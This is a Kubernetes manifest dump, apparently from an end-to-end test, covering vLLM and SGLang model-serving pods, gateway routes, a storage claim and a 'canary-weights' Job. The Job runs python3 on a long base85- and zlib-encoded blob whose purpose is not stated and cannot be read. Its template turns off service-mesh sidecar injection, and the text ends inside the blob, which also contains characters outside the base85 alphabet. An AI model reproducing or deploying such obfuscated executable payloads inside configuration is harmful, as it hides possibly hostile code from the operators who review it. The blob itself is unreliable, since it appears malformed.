  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 160
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: kube-api-access-hw7gq
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:01Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:01Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:01Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:01Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: lmsysorg/sglang:v1.0.1
    lastState: {}
    name: sglang
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:01Z"
  hostIP: 127.0.0.1
  phase: Running
  podIP: 10.244.0.67
  podIPs:
  - ip: 10.244.0.67
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:01Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    gangway.dev/drain-hook: "true"
    scheduling.k8s.io/group-name: vllm-pair-0
    volcano.sh/task-spec: decode
  creationTimestamp: "2027-01-01T17:38:00Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 86d668c7d6
    modelserving.volcano.sh/role: decode
    modelserving.volcano.sh/role-id: decode-0
    modelserving.volcano.sh/role-template-hash: 54795b7f7c
  name: vllm-pair-0-decode-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
  uid: cf2b34d1-1a36-4ab4-be24-8d39add7c884
spec:
  containers:
  - args:
    - Qwen/Qwen3-0.6B
    - --served-model-name=qwen
    - --enable-auto-tool-choice
    - --tool-call-parser=hermes
    - --reasoning-parser=qwen3
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_consumer"}
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: vllm-pair-0-decode-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_NIXL_SIDE_CHANNEL_HOST
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: status.podIP
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    lifecycle:
      preStop:
        sleep:
          seconds: 30
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "0"
      requests:
        nvidia.com/gpu: "0"
    startupProbe:
      failureThreshold: 180
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-hms5f
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-1
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 160
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: kube-api-access-hms5f
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:00Z"
  hostIP: 127.0.0.1
  phase: Running
  podIP: 10.244.0.8
  podIPs:
  - ip: 10.244.0.8
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:00Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    gangway.dev/drain-hook: "true"
    scheduling.k8s.io/group-name: vllm-pair-0
    volcano.sh/task-spec: prefill
  creationTimestamp: "2027-01-01T17:38:00Z"
  generation: 1
  labels:
    gangway.dev/serving: prefill
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 86d668c7d6
    modelserving.volcano.sh/role: prefill
    modelserving.volcano.sh/role-id: prefill-0
    modelserving.volcano.sh/role-template-hash: c986b889f
  name: vllm-pair-0-prefill-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
  uid: 6cf4fb59-17ee-4533-81fd-e9b8b527c2df
spec:
  containers:
  - args:
    - Qwen/Qwen3-0.6B
    - --served-model-name=qwen
    - --enable-auto-tool-choice
    - --tool-call-parser=hermes
    - --reasoning-parser=qwen3
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_producer"}
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: vllm-pair-0-prefill-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_NIXL_SIDE_CHANNEL_HOST
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: status.podIP
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    lifecycle:
      preStop:
        sleep:
          seconds: 30
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "0"
      requests:
        nvidia.com/gpu: "0"
    startupProbe:
      failureThreshold: 180
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-24fzc
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-3
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 160
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: kube-api-access-24fzc
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:00Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:00Z"
  hostIP: 127.0.0.1
  phase: Running
  podIP: 10.244.0.60
  podIPs:
  - ip: 10.244.0.60
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:00Z"
---
apiVersion: gateway.networking.k8s.io/v1
kind: Gateway
metadata:
  creationTimestamp: "2027-01-01T17:37:59Z"
  generation: 1
  name: llm
  namespace: e2e-hmrnh
  uid: c66d9659-2122-4885-8075-b2072c731ae5
spec:
  gatewayClassName: demo
  listeners:
  - allowedRoutes:
      namespaces:
        from: Same
    name: http
    port: 80
    protocol: HTTP
status:
  conditions:
  - lastTransitionTime: "1970-01-01T00:00:00Z"
    message: Waiting for controller
    reason: Pending
    status: Unknown
    type: Accepted
  - lastTransitionTime: "1970-01-01T00:00:00Z"
    message: Waiting for controller
    reason: Pending
    status: Unknown
    type: Programmed
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-01T17:38:01Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang-pair
  name: sglang-pair
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 0d7adc44-9b70-4856-b8a2-9bfe4ce79080
  uid: 72325fe0-2b70-41e4-bff2-926a46645530
spec:
  hostnames:
  - sglang-pair.example.local
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: e2e-hmrnh
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: sglang-pair
      port: 30000
      weight: 1
    matches:
    - path:
        type: PathPrefix
        value: /v1
status:
  parents: null
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-01T17:38:00Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: vllm-pair
  name: vllm-pair
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
  uid: a57ff684-9369-4a6e-b095-52942d8d79aa
spec:
  hostnames:
  - vllm-pair.example.local
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: e2e-hmrnh
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: vllm-pair
      port: 8000
      weight: 1
    matches:
    - path:
        type: PathPrefix
        value: /v1
status:
  parents: null
---
apiVersion: v1
kind: PersistentVolumeClaim
metadata:
  annotations:
    pv.kubernetes.io/bind-completed: "yes"
  creationTimestamp: "2027-01-01T17:37:59Z"
  finalizers:
  - kubernetes.io/pvc-protection
  name: models
  namespace: e2e-hmrnh
  uid: 04f66211-9503-44c7-a83d-5a42a26b272c
spec:
  accessModes:
  - ReadWriteMany
  resources:
    requests:
      storage: 10Gi
  storageClassName: ""
  volumeMode: Filesystem
  volumeName: models-e2e-hmrnh
status:
  accessModes:
  - ReadWriteMany
  capacity:
    storage: 10Gi
  phase: Bound
---
apiVersion: batch/v1
kind: Job
metadata:
  annotations:
    gangway.dev/weights-engine-format: Auto
    gangway.dev/weights-failures: "0"
    gangway.dev/weights-settings: b1bbf8c3f1ad8e81
    gangway.dev/weights-source: 3a2a6159b5ce7ccd
  creationTimestamp: "2027-01-01T17:38:07Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/weights-of: canary
  name: canary-weights-1d683e
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
spec:
  backoffLimit: 0
  completionMode: NonIndexed
  completions: 1
  manualSelector: false
  parallelism: 1
  podReplacementPolicy: TerminatingOrFailed
  selector:
    matchLabels:
      batch.kubernetes.io/controller-uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
  suspend: false
  template:
    metadata:
      annotations:
        linkerd.io/inject: disabled
      labels:
        batch.kubernetes.io/controller-uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
        batch.kubernetes.io/job-name: canary-weights-1d683e
        controller-uid: a14c2272-6ce9-49b8-a3e7-fcf399421a29
        gangway.dev/weights-of: canary
        job-name: canary-weights-1d683e
        sidecar.istio.io/inject: "false"
    spec:
      affinity:
        podAffinity:
          preferredDuringSchedulingIgnoredDuringExecution:
          - podAffinityTerm:
              labelSelector:
                matchLabels:
                  modelserving.volcano.sh/name: canary
              topologyKey: kubernetes.io/hostname
            weight: 100
      automountServiceAccountToken: false
      containers:
      - command:
        - python3
        - -c
        - |-
          import base64,zlib
          s=zlib.decompress(base64.b85decode('c-pjAXOrVB68`RA!TSlxqtWKAE7xf+=k(@eyHprjHaik%0ZrJs`R_*qrsSP)d4nXN!_ygeMh}GRz6b84R+h+N)W(rt=}9/-i*,B|WDF=*caxh8WU{Xh2AKF:/;5;_z.d3o#ca#:F!ta;WOfJFu9v.bo1MndOR@1B1}6J@a:b2IM`kPt=Ad=D#kZ3KMCwir%:;pKGA%i?/3n4FFjMupUsj)c%%5v3uW=R091LS8d,rgmzL~lCt=~)}H=|VhBf(.U0OIS(8,-X8wA0/ck!,)(*H:ItEbYUj9aNJF?-McuA11Ia8*23RO}o1pnfFH8+c67oUsqs^(pATm/#GB^XjJvyYE|`80cZRGRj/DZ53w51NNp=GdV:P8We@1i%F4ZB{,iz37b1nk!IixC3dxrdOp.Gaa:w3X7SOM(GYewiQd+51TuH_INx-U?)~)@{c0nAo7xA#u#/2qxB%.qeFTkYJ@ZH*}/*RGJlK#c|lf7WpoH63Wn4E.PVU9djeuR},,T}7tU)X7wasFCgsa`Yj8)LL7esj%X#5_j{a4lWSwSeZuf(YnH+e+oP+JaTPidUj}j%1juV2ZNN.Gr5rtTw=`R?RLgoVjUP=fE@~/HaH#u-{lPQTYj!as^ras|9Kg;9KR5w8ah;%Z@1R.gV!|reV^;r=sZ})FtbsKo`-fqgNpJ2WKNE87Aw+0AU2BlU`l``Qi%HGkm-{|H,__py)Pf`pn.XGOM?a-B@pV(qHWAV@{O+7M9F5gR?VC@k8am9NQCZ{0G;=AYBG@WD1zjP51G57~m.O=;r.QbBcUYksV=55Z3oa!AaaJD6MFX|7%)yUKtOBwH:ru3i^zeWz/M#E!Dp8IncZaDX?pB,#Urz(sVS)zU@Kz9db_i9T~I%/KzvM-f;rG1xgnrLMv!RX#HMGf4W}rZK(|cJ.Nm,JQG1{=we_|/(L^w=cXuT4bD3s)4mdCbcyOj4NBN6=?(!uDkUP=CeSt/4N8^S/MrILCP8!35tH1q#-jz{je*)uyMk^uwNwJG3;(g%T%DCa^B/rQHk%)5:sFI)Wo:@goW!~+sCVxA:u;@bZyIV@2M(0g#!_?}GSt?2`h=Tnf7nax@q*@9,UeXNMid;vIp416PAXcW2E-1`@I!!KbmNP+f8TZf(T%TOmh1X_8)0W%m,{0}9HD3Y7%;+*YSyP}9tT!sIrnhQ,f;ox;c=kbvo+oCr_L|6QrGE)1CROd!yEq??0#hY0*{c(b-i?eKrVt51%syBlx`SoY1/qBxr@Z;,T=J.Fgu(4mU;GU`aD}cYbe#m3,0-x,R0YF6Eq!|ZRhSlee=XUW;CzXCvIETa}RB2wV3ktiYaH?G#+9/#IV:C01@P:BhXykznGl%4*5%DyJwwfPC#`Yl!J/4P{A4KS?w3zOcT3ceYs57x+69MQAQX1/61INpdUK9kD^X_B8m*RX);1/3W2SpKnoz+o`)jW:IT);B)RVvZNkC*K;X%}U4GEoLSQ^PXT8k;)9G4}+,^|i,YOoQ(alfQK)J1WG.ZS}7dyWs(A-mVjEkr;W.D3@uE`T5N58l|wrHMd@5-YHqBKbyM0ezt.9Ue+1.O16Un^*%W%n#bm(Jj:sWx,i73-fZu^hqSSE|(bF@n03N{0p41_mU+(l(Q_aTjO%sHJk}%f#d45Rwg7)}M/1_p4CTM(tbcn1iKXA22lylS=wsX7;wm9:nXBW%5oo5F:V_9_?`lNC8Aw%tBR/,u_lgh99t.e)qd?eoJ.jg%qE4k=a0jGF*uE,C,mb2,F(Wg_j)?u)2Vorf0)WFd|mxA~cY)M9dFg8vd%ki~4BgP3rFIaNmvw.R2_:pX5PJzV@fVb~JrOZufVz%n1!45odu8?T|Ni8nA/B5Q(LFKh?YP|K9n_aG4m`^}hh7Y2uV9D{m5;dgpJZv8sM5me1=K.5y9Rf72pmu?yYm_HHqg/aG7,aO|D`n;Epix.6?Z;`DwIJ7(#h29,GT+p=ck2uc)P4%j+CBm0nO^(E^kutk~S:K)tl!^SB6!M@yLd_UbzF;2f;i!.0T9=2bUE54pDw`WbvRCFGOhG!fz,!fk^+-9xV5Th18{_h!s@eVq-?_j%ru?m;0.CY@KyVdS~r;R1+C%X/@8*H3ec@8|;|I_8Vi/{w%Tk!fidIKKdg`C4_;N=brzQZnuVKn+Zw!)?K2S#4kNQ_mo#WG24:@R_lJ/P7^*}3k*d.S3|@k)BWjGPt3l*@qlT`ZX%l(*#Fi.{LEd:B:aSpUVul#?GB-f2TiI%zfJHcGi8ALewaXK4iwbgLD~Q%jVyKJ}#2(!dQCrG.6v0@{!wyB/:=(e/KaIE9Q/^{B^xP-/k`iXw0P{e24lv0;Y6%fTw@,QTn#b:hL7G|o|kX0+B+gw4C3{eI6w3+U!|(lq_#^lNo;6H^Go%Aw2yI^i;vX{s%YWwzY?dx:xV--2._2J8UT=*YMfJuW0c0jG1AG*3zaaE!{}I!0s@hK;ON``_(!NH#siy9dLTC.qsXjoA1,#fIu!Sp:ZGPykos7WE}926eG2iUaR?E=+#N/n99(/NkB0U7Tu2-1OX=-+O-szSH-dc_1!XH}77y.^*~(ChuvlfN@T^L_*UgGjBHvp?QI2hc?ypM_kg%CBp@9V#b1Wg.W_?nG~(I=wbwfX2|ktY^3dtJ*.wnPZw,w?x_QiuR-W#@)`w@KaSqcu3A*7dW8%ege8(@wk{fl!}0w|(09CfFdR=DsMT|RT{!;S5Bj~}df^UuvA^,ptp.T!@0``zaLS|Whi2n_-EG8ZKpNVEu_sP8s/=2S=lL2o)W-~zamcdK6/t_yxLUd:FF0yIEm==jGLtal`AJj1I/kJ}|MX;?*`kxkC!Kt?6.U~+0i7mNRfK?19:A0n7Nn_P#HQ%TBJSk*rbDFjP8?n-9%7{E+={b8pp8nbr!aujxjbToCU6cgU_lnSjKmV-nW9,#vfHSoU1`}/Q_(/TfUex6oiypZ#NMPlpg.wVc6,,E1W=d~PcF6XN5fz~edM^X@Mv*!Gj?x+VXyB5qs6s)!InNtJ.LVpp;M;s,5H^)X)*sGi-u+}/,-{Pe8=n2^p:??O~+zXu(K)|/`cR0Qpj{z261lDHpW*E^WcaTofwvUc0dU#bB6RPT~NvsWszR}NX@rAY(U`ysk4qLHF3)wp?JY,5AK/7SfRL9^!/Nh26C1(=if~hz=,vAiR3jy!G^s!h8*2:Op+Zvv{-7pZA2_1n}!xMU?%OfbYd}9s^bo3)3G}jgh6p4?RMIlwc@=nm=L0eCl(.tRDuy!rnJ,gyK),r-rT-ZoZTz0jVNs,dAc~s@GOWX,*}!lM)V:GHs@a2cW3G~Ygk?939*Jwm4;MaL8p+Gn+:mvy14t-)th^?7mCS`AeTPV7G~|ET=PTJKPbqgA21k@Cc@zrYKgQO#/fa5SVHtjIrGr-`{S{t,B}s%B_3v,{,6,8LOhzOW:iO~(5dl0Vc2Rv!yqixr7#;?eY#+^BPeDe1af:Y4IkZNyQZ%ZF(IyV.TPMU?uD{U#/FSGUuByFiXlXuty5z?wS}/,Dr*FfP|*i}78e,6tb?dVBT3}HJIiH.fANbjx!jr,ZBY@|pq4-10j:2chxh!A?Mtluo6IkGKl8;NRI#OknGsrcTE#Owo#Img#D;O#{pQOr@9PM##4%t!-Y=8M{y|qaGS,!5W+S;eonI}y^HQPy@b{kQA^},?6/=)Dqv{a3T`NuI,!KBnfGksG:hWJwj^}#lH7/cDC|+k!@7YxfC+p*N4}9i{?54P:D5ypU:ahjz9ulBkGN~U+U|t13F?+PNt:kr:@VEV@+{z)g@sJ;3.bT7HiU`V+ItG`4WyZEq4c!T%i!`c9I#1K7`8SqJLzv1`*qzu213kX`/fT@kmoafvl(3*Jrr=98VNz?W0xY3S#mkoCPW@TmR1bq+7t?tIX:95FPXd{,qDIU1`z:DllmeV,Ax*wEDJQ_i*G0~57K(RJ/h=4Mf21^XyxU_|46Rzxbu@^D?|3XF6%j~Nt`ogNQy2mw9cwRJuU/0.xTC0M??BS2nbUOW-GJgHw~BIe#+Nr8`ev:-N,ivv;Q!frGxrxWqf5kx49_Tfkz|sXK}~J5j~~l~l#xlIji0-7KIr-ANs6Id*8T.{Vd;b3:nD{#L6GX3FwyR!5AnDmnYsht*1s~pR+l:^6wG+D2K=B:.:qO2G~{k)Ivh^MF0~zVujl,1sdwvmers9nbKKtb#0l_J?Spyv-N3nC++YxS*Eptp?wsr,=.uC5n^6ESAbLHw,xF*Q+2@_6nkL0,zt:nN4pWb3y%)|uA2!I-;tu^r1%ImMpB5M8f.#/sRYvTnE:,avJ{bF~q?tFp@f_a|u6v.ui?77_hPg9wZpm)yWyR}g;XbN34*c:7PH_F_+`;Exic0EA3p66XJc{R.),04*=+DPfHyBKRcPG={0Mp742I5oDXMFwL_uELApY{:O1q0FX:L|%yjBh97+wmM9efQPZ`0BNVP~4*b`A{DZlfGj{!y;~%yZkqTR:9PU%KC2(qqKLx;3K*D)mrnBhSnv0Pg~IEc))!`juREifdj(_sp46keohp@n^N%lvS?rq{;b.D{J|ah/^UUZ@ntD@MVoa*^OcF(7q5t|qNaux;/l!kD-0Gf{X.dKkP_MiKP8ww;{gr,s;aS=sWvDNI*%DIg;HFF.w2.pVZM%Wxp,.}R-LKw8tG5{=G3Edj!HSKRK4oBqpEeJbjCMI:_ax1h}+4rw2sQC`|dvyP__Y?s!ctw?08^c.yPW%t:?A4SUmpZb*={xQgpeHv(wmu6#0bHp)gemx4.%1VYP*`+u-6rvcAFUddn3Gq+}tF_G1,Fq.!XK^HDC.x)Ry{CR3;RO|~x,s(Ym_xP*f~?^l2Cff0FmwoibB-QpTSbB8{gzb_9f{A3mh%757HGszUYT2}Ji)6::sMUF~DOPXB.Zv+fi^^|4HG:IvMzC{aZL;DtixJ9}ro^WRZ`/?DCGa}Su=ZBLL4RthVfVj;5Z6528P4!d@D^;;8:AMJwgtiMI-0tytn!cj.UKpqudl%X}vCY4U(vDUEA*}Pq|85Lqef3/qqru0lp;2hmqOSINK@)AIFXknYEGid+Pzi_E_|4YOnEZ)NDcT/G5mDCAixWK2QVf?CQn5)kR7T5dC%{JZW!gXOUFUY,N|OHXr{MJl05SwoVG{SkXK.Y1Y){nD!9gO.E0NR^l)XN(-hHdS/OyrBq{IH3usbs*LN}_btEww}-Fmfa`alGtrG5s:GoY1ZC;e?%UmE=^4=P4F.^P7!,9Po+M#CXvtRI^v/iu)4N#_V+fp:Cxh0j)%G9wMbgFwjRc=Tmj6zv(d^-W`W)l,NZZTk-~n)~xQV?f!3q!#Km2fTTMEAid((2r|0.`mHJ6hH:4g_:z_M~aXW?ZAPl=F90Sc7`|Yjjh/TfaIvIl%I|{0=z5}jYJsR.Qi=ue0=zu@^E@_cQ,Tj#S74_7vNE:ue^R;7J1|:_n*~YrBOY(.`Z#H:+5Y1YzoT{.P}Zc2qXoi:(oa)/dron5X:txBLzDZsIXeVh4j0XfkH+C3Dt8G%_,S-6`OV24mn!UPm+jkPO|rAecL8|_QwGi5SKM+#8o#Y5BzB-3/lp-Z`u9d2Sk%P)_,eR)Y`F_#5;MPc.ALbUCznmyj.H~Qxc~w-^.Vm(tCsT,_!1r)0bUOJC*|S9hn?l!(X7E)%B_/:}8U`+F6pw4y}cfVmhUkdnf!ufAPz+aQ3H(6a^A*?rJaXRfs1ct_GO:F*lL?sp4{q2`?DRz*XLqZqO^7Fhl@tm;HR!G7_6sCMJ}NT|Lvpiu2UV3og}lvfJ*4uXUOYXqgE%xF+un!%+mejRvGxw=.B(0WbFthk,%yLBU!7#%FYMB(DlB_=af-G.DvLsU^u4iyX^3zr}t#{)K/2f{@+wg2*RFbWU2^!5uWE#HD)ieI^?|Ji5X7;RI%yCz,Sf4RKzZ4CxXjA1D|NZAm(_tXrCf(DUaOjSpFUd^+Y:,^@(HwbQHy0;R.Dh^Hv)uG{t|Mui*^={QM){,e:s54rp-F(seJS:EW;uEC+2!_Bue#RcJvt~#PyZ3%Kb_QZiAs|;6Seaj33D`+{QwWj4fdhxEDE0T:g?9rOM7b@tsglY(`RK53g;fB5YA*A@=K;#,42ZMZWJAi;6=V#+F94(KHaiyA(JRZw**i08nR;)Qq_rMd;x@6Z8FPJ^AHRT#e.QC+T6#(MM{8vM*U.q:/q(=QLzKLP9gVAZ9J4T@W1SA3Mp8ftcX%-430cAsjA9brm3rua`_;Gt%_qg5dvV2RrgOUg/U2Dn~9v)w).ofx}k;8hg25^/n=hrUNd6J`I{~eoV(4qbhN7U?v)|a?L!rpsXel{MStR,t+b-i6U/np#HBF?P*:*,oq**8y~xJP~2T5*QKeuH/s6,O@/,c_#SeZI^iB9lD38OW7p6hwO!Z-Mzz_xYzsi{`1N0!Z1)Yl;Ut:wfM?KS=dfXX9Vd|3*9u^Lz@g@va~Ly^ImwE4tyD9zMYrJid3Ub@N%JmIvG4:}zx=n:v`l17.~U+w})p(K*@pBO!~L4{x5l9)0(XBkbW*x+f#oq|JN%Y`Y}.#%_460V%kEX%8yyJn/{3;jlc!Iw#o}UAx3w-VNmL{_gS~DRaupdyloc.SL;uePrSv?uUpdXYof9_^5ZNw/8vM;pg-!y(TFStXJ9_DoMp/Bq522@0G~pUk/rb!|ymMkwpC#v0E=br6=W#NOG=En_nAL-^t!ozz-v_04;,?f4+|%ky|_,aj_DqZRb4!wiq.nhw~4mQwf1Mk??AcR0MWWzDEd2bL6B,sh8x@ggS/i_EAanHC?ms))9Oo/j/XfD%hIA+M(MaH9zM.DGM1C;@|84p,Ed2k--#Klbx1t8p-^DXNmQ4@*5a{MIQZ`)-2d48jcyI0mb03z1+1P)l*bQFNxvA5L*2~?/:?4MJ~b:ey43T7s)PxI1MAWZ/l4KUffFpGD`im@(N;dnb*uKU4}HdrfF=q#Ot*iH,C!YE0X+de4L(*PwBsBVhoqLQ6rULWNfpM4SK,77g90o,r`wWa8.aP;wJ|Ay`pF:/gl?31H9)^,-i%;0Kv@.=7hRfbecT7aj8~af50Hc4DG41Jmt/uUDWKB%6gBgSI,)A/o_D%p~:@8N4NWE:XZase5}U2y/sXzbPkC~mqsFGK#8OMqrEP~G@?0,(B56,6ML/VmskPkoV@NdEypHW#?L{lxdNIW-ZBlQTiiL(ieJZ)R7-a7s#,#gU3i09C-OC?.y?9g(liXYgI0L!bEeYx6VB.|R)R+P9w{GREs+EwUBF`,_:jHYVq3?E0|GwpFA^J6;TyaODhF.x8GKml-OHZmlWd_K%8~9*RTU+j_^kvYl-sXc1xlG3D#EprHR=^VIsAs7@cM+pLx|Df+VtIV`b%Pg?9,Jxn{__^F9IeUY;yla?OpAlu6?|YDZ9A3-EegqB_X}bk=QupXFE5}lCzfazhv:jH*s/vzi|UaWEXD6Z{FXCkDdOBLC/MPEn9vxo,YzHCX#Ts8o2*eA5BesI36Mq26_|)`YH+*TwF@VuqbRtimR(Up*r.D7)2/tajK,z:8pI^Ta?qR38F!pk#nX8O_^KF5=KPDrPtPB(zC@CMgOr}bjVeu(7.4Jg)0!w,Ny%Ph^1{xm(L5r